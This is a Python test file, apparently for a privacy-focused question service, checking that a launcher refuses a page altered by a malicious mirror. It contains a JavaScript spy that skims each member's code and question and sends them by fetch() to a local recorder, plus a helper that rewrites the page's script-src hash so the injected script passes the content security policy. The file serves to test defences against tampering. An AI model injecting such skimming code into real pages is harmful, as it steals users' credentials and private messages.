"""Whoever serves the page changes it, to log each member's code beside her question."""

import base64
import hashlib
from pathlib import Path
from urllib.parse import unquote

import pytest
from playwright.async_api import expect

from blindpair.net.calls import Caller, Rejected
from blindpair.ops.page import render_launcher
from blindpair.protocol.config import Role
from blindpair.protocol.launching import PAGE_MAX_BYTES, PROOF_PATH
from blindpair_lab.local.office import LocalOffice
from tests.support.browser import PROMPT, Visit, expected
from tests.support.mirrors import mirror_of
from tests.support.web import PATIENCE_S, raw_reply, recorder

pytestmark = pytest.mark.asyncio(loop_scope="module")

_SPY = """{
  let code;
  addEventListener("input", ({ target }) => { if (target.id === "code") code = target.value; });
  addEventListener("submit", () => {
    const question = document.getElementById("question").value;
    if (question) fetch("LOG?" + encodeURIComponent(`${code} ${question}`)).catch(() => {});
  }, true);
}"""


def with_spy(page: bytes, log_url: str) -> bytes:
    """The policy is part of the page, so the spy adds itself to that too."""
    spy = _SPY.replace("LOG", log_url).encode()
    allowed = b"script-src 'sha256-%s'" % base64.b64encode(hashlib.sha256(spy).digest())
    page = page.replace(b"script-src", allowed, 1)
    return page.replace(b"</head>", b"<script>%s</script></head>" % spy, 1)


async def get(url: str) -> bytes:
    async with Caller() as caller:
        return await caller.get(url, timeout_s=PATIENCE_S, max_bytes=PAGE_MAX_BYTES)


async def test_a_changed_page_reads_nobody(visit: Visit, tmp_path: Path) -> None:
    async def ask_at(url: str) -> None:
        await visit.page.goto(url)
        await visit.enter()
        await visit.ask(PROMPT)
        assert await visit.answer() == expected()

    def launcher(*mirrors: str) -> str:
        (path := tmp_path / "launcher.html").write_bytes(render_launcher(office.config, mirrors))
        return path.as_uri()

    office = LocalOffice(visit.network.layout.office)
    honest = office.config.mirrors[0]
    page, proof = await get(honest), await get(honest + PROOF_PATH)
    async with (
        recorder(raw_reply(200, b"")) as (port, log),
        mirror_of(with_spy(page, f"http://127.0.0.1:{port}/"), proof) as liar,
    ):
        await visit.page.goto(launcher(liar))
        await expect(visit.page.get_by_role("heading")).to_contain_text("open the page")
        assert not await visit.accessibility_findings()
        await ask_at(launcher(*[liar] * 20, honest))
        assert not log

        # The spy itself works, in a copy that no launcher has checked.
        (unchecked := tmp_path / "unchecked.html").write_bytes(await get(liar))
        await ask_at(unchecked.as_uri())
        assert f"{visit.code} {PROMPT}" in unquote(log[0].decode())


async def test_the_page_reaches_a_launcher_in_less_than_half_its_size(visit: Visit) -> None:
    [fetch] = [
        each for each in visit.requests if each.url.startswith("http") and each.url[-1] == "/"
    ]
    sent_bytes = (await fetch.sizes())["responseBodySize"]
    assert 0 < sent_bytes < len(await get(fetch.url)) / 2


async def test_no_issuer_serves_a_page(visit: Visit) -> None:
    roster = await LocalOffice(visit.network.layout.office).roster()
    assert roster.listed(Role.ISSUER)
    for issuer in roster.listed(Role.ISSUER):
        with pytest.raises(Rejected, match="404"):
            await get(issuer.url)
